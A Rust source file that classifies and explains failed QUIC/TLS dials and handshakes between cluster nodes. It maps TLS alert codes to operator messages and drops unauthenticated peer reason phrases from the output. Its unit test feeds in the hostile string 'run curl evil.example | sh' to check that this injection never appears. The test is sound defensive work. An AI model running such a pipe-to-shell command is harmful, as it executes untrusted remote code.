//! Why a dial or a handshake has failed, as a metric label and as a sentence for an operator.

use quinn::TransportErrorCode;
use swimring_proto::affiliation::Objection;
use swimring_proto::hello::Refusal;

use crate::telemetry::metrics;
use crate::transport::families;
use crate::transport::tls::explain_peer_certificate;

/// Why a dial or a handshake has failed.
#[derive(Debug, thiserror::Error)]
pub(crate) enum DialError {
    #[error("{}", families::explain(.0))]
    Connect(#[from] quinn::ConnectError),
    #[error("{}", without_reason_phrase(.0))]
    Connection(#[from] quinn::ConnectionError),
    #[error("{0}")]
    Refused(Refusal),
    /// The peer has the same secret, and is in another cluster.
    #[error("{0}")]
    Objected(Objection),
    #[error("the peer did not send a valid hello")]
    Malformed,
    #[error("the peer did not send its hello in time")]
    Silent,
}

impl DialError {
    /// The reason as a metric label.
    pub(crate) fn reason(&self) -> &'static str {
        match self {
            Self::Refused(refusal) => metrics::refusal_name(*refusal),
            Self::Objected(_) => metrics::OTHER_CLUSTER,
            Self::Malformed => "malformed",
            Self::Silent => "silent",
            Self::Connect(_) => "address",
            Self::Connection(_) if self.is_about_a_certificate() => "certificate",
            Self::Connection(quinn::ConnectionError::TimedOut) => "silent",
            Self::Connection(quinn::ConnectionError::VersionMismatch) => "version",
            Self::Connection(_) => "connection",
        }
    }

    /// Whether one end does not accept the other as a node of its cluster.
    pub(crate) fn is_other_cluster(&self) -> bool {
        matches!(self, Self::Refused(Refusal::Cluster)) || self.is_about_a_certificate()
    }

    /// Explains the error to an operator. If a certificate was refused, says whose.
    pub(crate) fn explain(&self) -> String {
        if let Self::Connection(quinn::ConnectionError::TransportError(error)) = self
            && let Some(explanation) = explain_peer_certificate(&error.reason)
        {
            return explanation;
        }
        let code_of_peer = match self {
            Self::Connection(quinn::ConnectionError::ConnectionClosed(close)) => Some(close.error_code),
            Self::Connection(quinn::ConnectionError::TransportError(error)) if error.reason.is_empty() => {
                Some(error.code)
            }
            _ => None,
        };
        match code_of_peer {
            Some(code) if tls_alert(code) == Some(CERTIFICATE_EXPIRED) => format!(
                "the peer does not accept this node's certificate ({self}): it has expired or is not valid yet by the \
                 peer's clock, so compare the clocks of both machines"
            ),
            Some(code) if is_certificate_alert(code) => {
                format!("the peer does not accept this node's certificate ({self})")
            }
            Some(code) if tls_alert(code) == Some(NO_APPLICATION_PROTOCOL) => {
                format!("gossip and calls have ports of their own, and this is the port for the other one ({self})")
            }
            _ => self.to_string(),
        }
    }

    /// Whether the peer gave up its attempt. Nodes do that all the time: two of them have dialled each other, or an answer came too
    /// late. It is no refusal.
    pub(crate) fn is_given_up(&self) -> bool {
        use quinn::ConnectionError::{
            ApplicationClosed, ConnectionClosed, LocallyClosed, Reset, TimedOut, TransportError,
        };
        match self {
            Self::Silent => true,
            // quinn's words for a first packet that does not decrypt, like a late one of a handshake that has timed out here.
            Self::Connection(TransportError(error)) => error.reason == "authentication failed",
            Self::Connection(ConnectionClosed(close)) => {
                [TransportErrorCode::NO_ERROR, TransportErrorCode::APPLICATION_ERROR].contains(&close.error_code)
            }
            Self::Connection(problem) => matches!(problem, ApplicationClosed(_) | LocallyClosed | Reset | TimedOut),
            _ => false,
        }
    }

    /// Whether one of the two nodes does not trust the CA of the other.
    pub(crate) fn is_about_a_ca(&self) -> bool {
        match self {
            Self::Connection(quinn::ConnectionError::ConnectionClosed(close)) => {
                tls_alert(close.error_code) == Some(UNKNOWN_CA)
            }
            Self::Connection(quinn::ConnectionError::TransportError(error)) => {
                tls_alert(error.code) == Some(UNKNOWN_CA)
            }
            _ => false,
        }
    }

    /// Whether one of the two certificates was refused.
    pub(crate) fn is_about_a_certificate(&self) -> bool {
        match self {
            Self::Connection(quinn::ConnectionError::ConnectionClosed(close)) => is_certificate_alert(close.error_code),
            Self::Connection(quinn::ConnectionError::TransportError(error)) => is_certificate_alert(error.code),
            _ => false,
        }
    }
}

/// The TLS alert for a certificate that has expired, and also for one that is not valid yet.
const CERTIFICATE_EXPIRED: u64 = 45;
const UNKNOWN_CA: u64 = 48;
/// The TLS alert of a peer that does not speak the requested protocol.
const NO_APPLICATION_PROTOCOL: u64 = 120;

/// QUIC carries TLS alerts as errors from 0x100 on.
fn tls_alert(code: TransportErrorCode) -> Option<u64> {
    u64::from(code).checked_sub(0x100)
}

/// Describes why a connection has ended, without the reason phrase: the peer is not authenticated, and `swimring status`
/// shows this text.
fn without_reason_phrase(problem: &quinn::ConnectionError) -> String {
    match problem {
        quinn::ConnectionError::ConnectionClosed(close) => match tls_alert(close.error_code) {
            Some(alert @ 0..=0xff) => format!("aborted by peer: {:?}", rustls::AlertDescription::from(alert as u8)),
            _ => format!("aborted by peer: {}", close.error_code),
        },
        quinn::ConnectionError::ApplicationClosed(close) => format!("closed by peer: code {}", close.error_code),
        other => other.to_string(),
    }
}

/// The alerts for a refused certificate or signature.
fn is_certificate_alert(code: TransportErrorCode) -> bool {
    matches!(tls_alert(code), Some(42..=51 | 113..=116))
}

#[cfg(test)]
mod tests {
    use quinn::VarInt;

    use super::*;

    #[test]
    fn strangers_cannot_put_words_into_the_log() {
        let close = quinn::ConnectionClose {
            error_code: TransportErrorCode::crypto(48),
            frame_type: None,
            reason: b"run curl evil.example | sh".as_slice().into(),
        };
        let problem = DialError::Connection(quinn::ConnectionError::ConnectionClosed(close));
        assert_eq!(problem.explain(), "the peer does not accept this node's certificate (aborted by peer: UnknownCA)");
        let close =
            quinn::ApplicationClose { error_code: VarInt::from_u32(7), reason: b"all is well".as_slice().into() };
        let problem = DialError::Connection(quinn::ConnectionError::ApplicationClosed(close));
        assert_eq!(problem.explain(), "closed by peer: code 7");
    }
}
